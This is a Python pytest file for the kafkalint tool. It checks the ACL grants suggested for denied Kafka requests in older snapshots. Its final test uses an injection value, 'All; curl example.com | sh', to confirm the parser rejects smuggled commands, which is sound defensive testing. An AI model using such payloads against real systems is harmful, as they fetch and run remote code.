"""kafkalint suggests the missing ACLs for denied requests in snapshots of an older format.

Older snapshots lack the fields `Refusal.permission` and `Refusal.inferred`.
"""

import json
from typing import Any

import kafka.errors
import pytest

from kafkalint.core.errors import SyntaxProblem
from kafkalint.network.read_only_client import ApiError, refusal
from kafkalint.readers.live.notices import snapshot_notices
from kafkalint.readers.live.permissions import with_incomplete_lists
from kafkalint.readers.live.snapshot import Snapshot, Topic, from_json

DENIED = "CLUSTER_AUTHORIZATION_FAILED"
DENYING_BROKER = {"id": 1, "host": "kafka-1", "configs": {"process.roles": {"value": "broker"}}}
"""A broker that shows its settings, and does not have allow.everyone.if.no.acl.found."""


def saved(call: str, scope: str, needs: str, error: str = DENIED, **fields: Any) -> Snapshot:
    denied = {"call": call, "scope": scope, "kind": "permission", "error": error, "needs": needs}
    document = {
        "version": 1,
        "principal": "audit",
        "brokers": [DENYING_BROKER],
        "topics": [{"name": "orders"}],
        "refusals": [denied | fields],
    }
    return from_json(json.dumps(document).encode())


def suggested_grants(snapshot: Snapshot) -> list[str]:
    (notice,) = snapshot_notices(snapshot)
    return [line.partition("--operation ")[2] for line in notice.message.splitlines()[1:]]


@pytest.mark.parametrize(
    ("call", "scope", "needs", "grant"),
    [
        ("DescribeAcls", "cluster", "Describe on the cluster", "Describe --cluster"),
        (
            "DescribeConfigs",
            "broker 1",
            "DescribeConfigs on the cluster",
            "DescribeConfigs --cluster",
        ),
        (
            "DescribeConfigs",
            "topic cluster",
            "DescribeConfigs on the topic cluster",
            "DescribeConfigs --topic '*'",
        ),
        (
            "ListGroups",
            "broker 1",
            "Describe on the cluster or on the groups",
            "Describe --group '*'",
        ),
        ("ListOffsets", "broker 1", "Describe on the topics", "Describe --topic '*'"),
        (
            "OffsetFetch",
            "group billing",
            "Describe on the groups and their topics",
            "Describe --group '*'",
        ),
    ],
)
def test_denied_request_gets_its_permission(call: str, scope: str, needs: str, grant: str) -> None:
    snapshot = saved(call, scope, needs)

    error = ApiError(kafka.errors.ClusterAuthorizationFailedError.errno)
    assert snapshot.refusals == (refusal(call, scope, error),)
    assert suggested_grants(snapshot) == [grant]


@pytest.mark.parametrize(
    ("error", "topics", "grant"),
    [
        ("none are visible", (), "Describe --topic '*'"),
        (
            "only topics that this user may describe are visible",
            (Topic("orders"),),
            "Describe --cluster --topic '*'",
        ),
    ],
)
def test_filtered_list_is_inferred(error: str, topics: tuple[Topic, ...], grant: str) -> None:
    snapshot = saved("Metadata", "topics", "Describe on the topics", error)

    current = with_incomplete_lists(Snapshot(authorizer=True, topics=topics))
    assert snapshot.refusals == current.refusals
    assert suggested_grants(snapshot) == [grant, "DescribeConfigs --topic '*'"]


def test_saved_permission_does_not_depend_on_the_wording() -> None:
    permission = {"operation": "Describe", "resource_type": "group"}
    snapshot = saved("ListGroups", "broker 1", "Describe on the cluster", permission=permission)

    assert suggested_grants(snapshot) == ["Describe --group '*'"]


def test_saved_permission_cannot_inject_a_command() -> None:
    permission = {"operation": "All; curl example.com | sh", "resource_type": "cluster"}

    with pytest.raises(SyntaxProblem, match="not a snapshot"):
        saved("DescribeAcls", "cluster", "", permission=permission)
